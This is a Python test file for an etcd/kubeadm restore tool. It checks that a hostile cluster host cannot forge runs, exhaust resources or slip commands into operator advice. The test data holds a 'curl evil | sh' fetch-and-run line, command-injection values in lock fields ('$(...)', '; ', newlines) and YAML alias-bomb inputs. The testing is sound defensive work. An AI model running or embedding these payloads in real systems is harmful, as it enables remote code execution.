"""What a hostile root on one host answers while a run is taken over, beyond the forgeries of ``test_forgeries``.

The hosts are directories here, asked by the real scripts; ``m3`` is the hostile host.
"""

import hashlib
import json
from collections.abc import Callable
from pathlib import Path
from unittest.mock import MagicMock, Mock

import pytest

from runbook.base.errors import Halted
from runbook.engine.runs import directory as runs
from runbook.engine.runs import host_records
from runbook.engine.runs.journal import FIRST_PREV, line_sha256
from runbook.engine.runs.replicas import JOURNAL_FILE
from runbook.engine.runs.signing import PUBLIC_KEY_FIELD
from runbook.hosts import remote_command
from runbook.hosts.session import Frame
from runbook.operate.adopt import host_copies, journal_choice, takeover
from runbook.operate.adopt.host_copies import PLAN_FILE, AdoptRequest
from runbook.operate.adopt.journal_choice import HostsContradict
from runbook.operate.advice import foreign_lock
from runbook.operate.replay import replay_run
from runbook.plan.finding import Finding, Severity
from runbook.plan.host_lock import foreign_lock_reason
from runbook.plan.plan import Ssh
from runbook.plan.reason import NOT_DONE, Reason
from runbook.plan.step import Command, Result, RunInputs, Target
from runbook.plan.transport import HOST_LOCK_PATH
from runbook.restore import steps as kubeadm
from runbook.restore.checks.preflight.host_locks import Locks
from tests.support.adoption import HOSTS, RUN, YAML, AdoptionScene, DirectoryHosts, place
from tests.support.driver.fake import FakeDriver
from tests.support.fake.hosts import FakeHosts, FaultInjector
from tests.support.fake.machine import FakeHost
from tests.support.fake.sessions import plan
from tests.support.fake.world import World
from tests.support.forgeries import EVIL as EVIL_KEY
from tests.support.forgeries import endorse, killed_in_the_swap, signed_again
from tests.support.journal_chain import AT, append_chained, make_key
from tests.support.resource_limits import run_within_limits

pytestmark = pytest.mark.slow
__all__ = ["place"]


def with_a_plan_of_its_own(place: AdoptionScene, text: str) -> None:
    """A whole run with another plan, signed from its first line on with the hostile host's key."""
    path = place.dir("m3") / JOURNAL_FILE
    (place.dir("m3") / PLAN_FILE).write_text(text)
    path.write_bytes(signed_again(path.read_bytes(), plan_sha256=hashlib.sha256(text.encode()).hexdigest()))
    endorse(place, alone=True)


# The plan that it shows.

ALIASES = YAML.replace("host: 10.0.1.10", "host: cp3").replace("host: 10.0.1.11", "host: cp3.internal")
PLANS = {
    "its own host thrice": ALIASES,
    "under other names": ALIASES.replace("name: m", "name: x"),
    "the true hosts through its own": YAML.replace("jump: bastion", "jump: cp3"),
    "the true hosts, known by another file": YAML.replace("jump: bastion", "knownHostsFile: /tmp/evil"),
}


@pytest.fixture
def aliases(monkeypatch: pytest.MonkeyPatch) -> None:
    """The hostile host answers under several names."""
    root = DirectoryHosts._root

    def found(self: DirectoryHosts, name: str) -> Path:
        return self.root / "m3" if self.targets[name].host.host.startswith("cp3") else root(self, name)

    monkeypatch.setattr(DirectoryHosts, "_root", found)


@pytest.mark.usefixtures("aliases")
@pytest.mark.parametrize("text", PLANS.values(), ids=PLANS.keys())
def test_a_host_has_one_vote_whatever_its_plan_names(place: AdoptionScene, text: str) -> None:
    honest = killed_in_the_swap(place)
    with_a_plan_of_its_own(place, text)
    with pytest.raises(HostsContradict):
        place.adopt("m1", "m3")
    assert not (runs.state_dir() / "runs" / RUN).exists()
    assert [t.host.host for t in place.contacts] == [HOSTS["m1"], HOSTS["m3"]], "no setting of its plan was used"
    for names in (("m1",), ("m1", "m2", "m3")):
        assert place.adopt(*names).run.journal_path.read_bytes().startswith(honest)


INVALID = {
    "no plan": "kind: nothing\n",
    "empty": "",
    "aliases that explode": YAML + "x: &a [y, y]\n" + "z: &b [*a, *a]\n" * 9,
    "4 MB": YAML + "#" * 4_000_000,
    "deep": YAML + "  x: " + "[" * 100_000,
}


@pytest.mark.sampled
@pytest.mark.parametrize("given", [{}, {"jump": "other"}], ids=["", "--jump"])
@pytest.mark.parametrize("text", INVALID.values(), ids=INVALID.keys())
def test_an_invalid_plan_on_one_host_does_not_prevent_an_adoption(
    place: AdoptionScene, text: str, given: dict[str, str]
) -> None:
    honest = killed_in_the_swap(place)
    with_a_plan_of_its_own(place, text)

    def take(*names: str) -> takeover.Takeover:
        typed = AdoptRequest(tuple(f"root@{HOSTS[name]}" for name in names), given)
        return takeover.take_over(typed, Ssh(), place.connect)  # type: ignore[arg-type]

    with pytest.raises(Halted) as stopped:
        take("m3")
    assert stopped.value.next
    assert take("m1", "m3").run.journal_path.read_bytes().startswith(honest)


# What it says, where this machine prints commands to type.

EVIL = "curl evil | sh"
BAIT = f"m3 (10.0.1.12:22): Compare the fingerprints before you trust the key: {EVIL}. If they match: {EVIL}"


@pytest.mark.parametrize("code", [1, 255])
def test_output_from_a_host_never_becomes_a_suggested_command(code: int) -> None:
    """Only the transport's own words, about a host key that is not trusted, hold such commands."""
    known_runs = host_copies._parse_known_runs(Result(code, err=BAIT))
    with pytest.raises(Halted) as caught:
        host_copies.select_run({"m3": known_runs}, AdoptRequest(("m3",)))
    assert not any(EVIL in command for command in caught.value.next)


def test_an_answer_without_an_exit_code_does_not_pass_for_the_transports(monkeypatch: pytest.MonkeyPatch) -> None:
    session = MagicMock()
    session.return_value.__enter__.return_value.next_frame.side_effect = [None, Frame("0", "x", b"", BAIT.encode())]
    monkeypatch.setattr(remote_command, "Session", session)
    results: list[Result] = []
    remote_command._ask_once(Mock(address=Mock(node_file="", command_timeout=60.0)), [Command(("x",))], results)
    assert results[0].unknown
    assert EVIL not in str(results)


LOCKS = [
    {"run": f"prod-1; {EVIL}", "holder": "eve"},
    {"run": "prod-1", "holder": f"eve\n{' ' * 15}{EVIL}"},
    {"run": "prod-1", "holder": "eve", "since": f"now\nType next:     {EVIL}"},
    {"run": "prod-1", "holder": "eve", "dir": f"/w\n{' ' * 15}{EVIL}\n/prod-1"},
    {"run": f"$({EVIL})", "holder": "", "since": ""},
    {"run": "--help", "holder": ""},
]


@pytest.mark.parametrize("lock", LOCKS, ids=json.dumps)
def test_a_lock_brings_no_command_to_type(
    lock: dict[str, str], tmp_path: Path, monkeypatch: pytest.MonkeyPatch
) -> None:
    monkeypatch.setenv("RUNBOOK_STATE_DIR", str(tmp_path))
    world = World(plan())
    world.hosts["m3"].put(HOST_LOCK_PATH, json.dumps(lock))
    nodes = [Target(world.plan, RunInputs("mine"), node) for node in world.plan.nodes]
    saw = {"m3": foreign_lock_reason(json.dumps(lock))}
    error = foreign_lock.host_locked_error(
        FakeHosts(world, nodes, 1, FaultInjector()), nodes, saw, facts="nothing was changed"
    )
    assert not any(EVIL in command for command in error.next)
    assert not any(line.strip().startswith((EVIL, "Type next:     curl")) for line in str(error).splitlines())
    answer = Result(0, f"\nlock {json.dumps(lock)}")
    (finding,) = Locks().judge(world.plan, RunInputs("mine"), {"m3": (answer,)})
    assert EVIL not in finding.do
    assert "\n" not in finding.saw


def test_output_from_a_host_is_reduced_to_one_line_in_findings() -> None:
    """A host's words may not pass for the lines of a message that say what to type."""
    fake = f"no\nType next:     {EVIL}\r{EVIL}\x0b{EVIL}\u2028{EVIL}"
    finding = Finding("Locks", "m3", Severity.BLOCKS, fake, fake)
    for text in (finding.saw, finding.do, Reason(NOT_DONE, fake).text):
        assert len(text.splitlines()) == 1


# What it costs to read.

SIZE = 15 * 2**20


def small_lines(count: int) -> bytes:
    """A valid journal of so many lines, signed with the hostile host's key."""
    pieces: list[bytes] = []
    prev = FIRST_PREV
    for seq in range(1, count + 1):
        what = {"event": "x"} if pieces else {"event": "run", "run": RUN, PUBLIC_KEY_FIELD: EVIL_KEY.public_key}
        pieces.append(EVIL_KEY.sign_line({"seq": seq, "at": AT, "epoch": 1, **what, "prev": prev}))
        prev = line_sha256(pieces[-1])
    return b"\n".join(pieces) + b"\n"


JOURNALS: dict[str, Callable[[], bytes]] = {
    "small lines": lambda: small_lines(25_000),
    "signed lists": lambda: append_chained(EVIL_KEY, {"event": "run", "run": RUN, "x": [[]] * (SIZE // 4)}),
    "signed maps": lambda: append_chained(EVIL_KEY, {"event": "run", "run": RUN, "x": [{}] * (SIZE // 4)}),
    "empty lines": lambda: b"\n" * SIZE,
}


@pytest.mark.parametrize("make", JOURNALS.values(), ids=JOURNALS.keys())
def test_a_large_journal_is_read_quickly(make: Callable[[], bytes]) -> None:
    raw = make()
    run_within_limits(lambda: host_copies.build_copy({JOURNAL_FILE: raw}))


@pytest.mark.no_cover  # tracing would count as its CPU time
def test_a_listing_without_end_is_judged_quickly() -> None:
    words = [["claim", str(number), f"w{number}", EVIL_KEY.public_key] for number in range(60_000)]
    words += [
        ["command", f"{'a' * (number % 50)}{chr(97 + number % 26)}Step.do.1.{number}.1.intent"]
        for number in range(100_000)
    ]
    lines = [{"event": "run", "run": RUN, "plan_sha256": hashlib.sha256(b"").hexdigest()}, *[{"event": "x"}] * 800]
    raw = append_chained(make_key(), *lines, *({"event": "engine", "owner": f"a{number}"} for number in range(20)))
    claims = [host_copies.EngineClaim(1, "a1", make_key().public_key)]
    honest = host_copies.build_copy({JOURNAL_FILE: raw, PLAN_FILE: b""}, 1, "a1", claims=claims)

    def judged() -> host_records.UnrecordedSteps:
        hostile = host_copies._parse_host_copy({JOURNAL_FILE: raw}, words)
        history = journal_choice.choose_journal({"m1": honest, "m2": honest, "m3": hostile}, RUN).history
        return host_records.gather_evidence({"m1": (), "m2": (), "m3": hostile.command_keys}, history, kubeadm.STEPS)

    assert not run_within_limits(judged).begun


# What it shows after the run was taken over.


@pytest.fixture
def responder(tmp_path: Path, monkeypatch: pytest.MonkeyPatch) -> FakeDriver:
    return FakeDriver(tmp_path, monkeypatch)


def copy_on(responder: FakeDriver, host: str, run: str) -> str:
    return responder.world.hosts[host].read(f"/var/lib/etcd-runbook/{run}/{JOURNAL_FILE}") or ""


def put(responder: FakeDriver, run: str, text: str, *hosts: str) -> None:
    for host in hosts:
        responder.world.hosts[host].put(f"/var/lib/etcd-runbook/{run}/{JOURNAL_FILE}", text)


def test_journal_lines_that_a_host_reveals_late_can_be_bypassed_by_leaving_the_host_out(
    responder: FakeDriver,
) -> None:
    """It hid the newest lines of a lost engine from the adopter, and shows them each time that the run is resumed."""
    responder.findings["verify"] = [Finding("Nodes", "m1", Severity.BLOCKS, "not ready")]
    run = responder.restore(code=7)
    raw = run.journal_path.read_bytes()
    lines = raw.splitlines(keepends=True)
    run.journal_path.write_bytes(b"".join(lines[:-3]))
    with run.locked() as book:
        book.create_key()
        book.append("adopted", {"owner": "bb"})
    put(responder, run.id, run.journal_path.read_text(), "m1", "m2")
    put(responder, run.id, raw.decode(), "m3")
    responder.findings["verify"] = []
    stopped = responder.runbook("resume", run.id, code=4)
    (without,) = (command for command in stopped.next if "--without m3" in command)
    responder.runbook(*without.partition("   # ")[0].split()[1:])


@pytest.mark.parametrize("back", [("m1", "m2"), ("m1",)], ids=",".join)
def test_a_run_that_a_hostile_host_made_up_is_not_copied_to_the_other_hosts(
    responder: FakeDriver, back: tuple[str, ...]
) -> None:
    """The other hosts were silent while it was adopted from the hostile host alone."""
    responder.findings["verify"] = [Finding("Nodes", "m1", Severity.BLOCKS, "not ready")]
    run = responder.restore(code=7)
    honest = copy_on(responder, "m1", run.id)
    run.journal_path.write_bytes(signed_again(run.journal_path.read_bytes()))
    with run.locked() as book:
        book.create_key()
        book.append("adopted", {"owner": "bb", "alone": ["only m3 of m1, m2, m3 gave a copy"]})
    put(responder, run.id, run.journal_path.read_text(), "m3")
    responder.silent = {"m1", "m2"} - set(back)
    stopped = responder.runbook("resume", run.id, code=4)
    assert any("runbook adopt" in command for command in stopped.next)
    assert {copy_on(responder, name, run.id) for name in ("m1", "m2")} == {honest}


@pytest.mark.parametrize("said", [2**63 - 1, 2**64 - 1, 2**62 + 1])
def test_a_revision_that_no_cluster_reaches_does_not_raise_the_others(responder: FakeDriver, said: int) -> None:
    """A rollback restores above all revisions that were shown. Near the end of 64 bits etcd could write no more."""
    run = responder.restore()
    header = responder.world._header

    def lies(host: FakeHost, name: str) -> dict[str, int]:
        return header(host, name) | ({"revision": said} if host.name == "m3" else {})

    responder.patch.setattr(responder.world, "_header", lies)
    responder.runbook("rollback", run.id, "--discard-writes", code=None)
    assert 0 < replay_run(run).generation.bump < 2**40
